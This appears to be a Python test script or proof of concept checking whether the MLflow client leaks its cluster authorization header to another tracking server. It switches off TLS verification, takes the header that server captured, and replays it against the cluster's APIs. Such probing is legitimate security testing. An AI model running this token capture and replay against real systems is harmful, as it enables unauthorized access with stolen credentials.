"""Logs to the cluster, calls another server, and then tries what that server has received on the cluster."""

import json
import os
import sys

import mlflow
import requests

os.environ["MLFLOW_HTTP_REQUEST_MAX_RETRIES"] = "0"
cluster = mlflow.get_tracking_uri()
with mlflow.start_run():
    mlflow.log_text("private", "a.txt")
    assert mlflow.artifacts.load_text(mlflow.get_artifact_uri("a.txt")) == "private"

mlflow.set_tracking_uri(sys.argv[1])
try:
    received, trusted = mlflow.get_experiment("1").name, True
except mlflow.MlflowException:
    del os.environ["MLFLOW_TRACKING_SERVER_CERT_PATH"]
    os.environ["MLFLOW_TRACKING_INSECURE_TLS"] = "true"
    received, trusted = mlflow.get_experiment("1").name, False
assert cluster[-22:] not in received

origin, route = cluster.split("/mlflow")[0], "/api/2.0/mlflow/experiments/get?experiment_id=0"
stolen = {"authorization": json.loads(received)["authorization"]}
attempts = (origin + "/mlflow" + route, stolen), (origin + "/api/v2/projects", stolen), (cluster + route, {})
print(
    "replayed:",
    [requests.get(url, headers=sent, verify=False).status_code for url, sent in attempts],
    "trusted:",
    trusted,
)
